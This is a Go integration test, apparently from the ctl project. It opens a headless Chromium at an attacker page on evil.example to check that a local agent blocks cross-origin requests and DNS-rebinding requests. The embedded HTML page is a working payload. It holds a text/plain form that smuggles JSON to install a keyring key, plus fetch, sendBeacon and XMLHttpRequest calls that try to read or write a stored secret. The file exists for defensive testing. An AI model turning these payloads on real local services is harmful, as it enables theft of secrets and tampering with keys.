package e2e

import (
	"bytes"
	"context"
	"encoding/json"
	"io"
	"net"
	"net/http"
	"net/http/httptest"
	"net/http/httputil"
	"net/url"
	"os"
	"os/exec"
	"strings"
	"testing"
	"time"

	"github.com/ctl-sh/ctl/internal/test/testenv"
)

// attackPage is a page that tries to send requests to an agent: at AGENT, which is another origin,
// and at its own origin, whose address leads to the agent after the page is loaded (DNS
// rebinding). It reports the result of each attempt.
const attackPage = `<!doctype html><iframe name=f></iframe><form id=form method=post enctype=text/plain target=f action="AGENT/v1/operator/keyring">
<input name='{"Key":"KEY","x":"' value='"}'></form><script>
const seen = {}
const attempt = async (name, f) => { try { seen[name] = await f() } catch (e) { seen[name] = 'error: ' + e } }
const read = async (what, how) => { const r = await fetch(what, how); return r.status + ' ' + await r.text() }
const xhr = () => new Promise((done) => {
  const r = new XMLHttpRequest(); r.onloadend = () => done(r.status + ' ' + r.responseText); r.open('GET', '/v1/kv/secret?raw'); r.send() })
addEventListener('load', async () => {
  const key = {method: 'POST', mode: 'no-cors', body: '{"Key":"KEY"}'}
  await attempt('foreign fetch', async () => { await fetch('AGENT/v1/operator/keyring', key); return 'sent' })
  await attempt('foreign beacon', async () => String(navigator.sendBeacon('AGENT/v1/operator/keyring', '{"Key":"KEY"}')))
  await attempt('foreign form', () => new Promise((done) => { document.querySelector('iframe').onload = () => done('sent'); form.submit() }))
  await attempt('rebound read', () => read('/v1/kv/secret?raw'))
  await attempt('rebound read without a language', () => read('/v1/kv/secret?raw', {headers: {'Accept-Language': ''}}))
  await attempt('rebound read with forged headers', () => read('/v1/kv/secret?raw', {headers: {'Sec-Fetch-Site': 'same-origin', 'Sec-Fetch-Mode': 'cors'}}))
  await attempt('rebound read by XMLHttpRequest', xhr)
  await attempt('rebound write', () => read('/v1/kv/written', {method: 'PUT', body: 'x'}))
  await fetch('/report', {method: 'POST', body: JSON.stringify(seen)})
})</script>`

// TestIntegrationBrowserAsAttacker opens an attacker's page in Chromium on an agent's host.
func TestIntegrationBrowserAsAttacker(t *testing.T) {
	chromium := testenv.RequireProgram(t, "chromium")
	const another = "AQIDBAUGBwgJCgsMDQ4PEA=="
	c := startCLIEnv(t, "")
	agent := "http://" + net.JoinHostPort(c.address, "8500")
	put, err := http.NewRequestWithContext(t.Context(), http.MethodPut, agent+"/v1/kv/secret", strings.NewReader("hidden"))
	if err != nil {
		t.Fatal(err)
	}
	if resp, err := http.DefaultClient.Do(put); err != nil || resp.Body.Close() != nil || resp.StatusCode != http.StatusOK {
		t.Fatal("the secret cannot be written: ", err)
	}

	reports := make(chan map[string]string, 1)
	target, err := url.Parse(agent)
	if err != nil {
		t.Fatal(err)
	}
	// All requests except those for the page itself go to the agent unchanged.
	rebound := &httputil.ReverseProxy{Rewrite: func(r *httputil.ProxyRequest) {
		r.SetURL(target)
		r.Out.Host = r.In.Host
	}}
	page := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) {
		switch r.URL.Path {
		case "/":
			w.Header().Set("Content-Type", "text/html")
			_, _ = io.WriteString(w, strings.NewReplacer("AGENT", agent, "KEY", another).Replace(attackPage)) // without the page there is no report, which fails the test
		case "/report":
			seen := map[string]string{}
			if err := json.NewDecoder(r.Body).Decode(&seen); err != nil {
				t.Errorf("the page's report: %v", err)
			}
			reports <- seen
		default:
			rebound.ServeHTTP(w, r)
		}
	}))
	t.Cleanup(page.Close)
	_, port, _ := net.SplitHostPort(page.Listener.Addr().String())

	ctx, cancel := context.WithTimeout(t.Context(), waitTimeout)
	defer cancel()
	args := []string{
		"--headless", "--disable-gpu", "--disable-quic", "--no-first-run", "--disable-background-networking", "--disable-component-update", "--disable-sync",
		"--user-data-dir=" + t.TempDir(), "--host-resolver-rules=MAP evil.example 127.0.0.1", "--remote-debugging-port=0",
	}
	if os.Geteuid() == 0 {
		args = append(args, "--no-sandbox") // Chromium does not start as root otherwise
	}
	browser := exec.CommandContext(ctx, chromium, append(args, "http://evil.example:"+port+"/")...)
	var output bytes.Buffer
	browser.Stdout, browser.Stderr, browser.WaitDelay = &output, &output, time.Second
	browser.Cancel = func() error { return browser.Process.Signal(os.Interrupt) } // Chromium then stops its child processes too
	if err := browser.Start(); err != nil {
		t.Fatal(err)
	}
	var seen map[string]string
	select {
	case seen = <-reports:
	case <-ctx.Done():
	}
	cancel()
	_ = browser.Wait() // it was interrupted
	if seen == nil {
		t.Fatalf("the page sent no report; output of the browser:\n%s", output.String())
	}
	for attempt, got := range seen {
		if strings.HasPrefix(attempt, "rebound") && !strings.HasPrefix(got, "421 ") {
			t.Errorf("%s: the page got %q, want 421", attempt, got)
		}
		if strings.HasPrefix(got, "error") {
			t.Errorf("%s failed in the browser: %s", attempt, got)
		}
	}
	if keys := c.execCtl(t, false, "keyring", "-list").out; !strings.Contains(keys, exampleKey) || strings.Contains(keys, another) {
		t.Errorf("the agent has these gossip keys now:\n%s", keys)
	}
	if got := c.execCtl(t, false, "kv", "get", "written"); got.code == 0 {
		t.Error("the page wrote a key")
	}
}
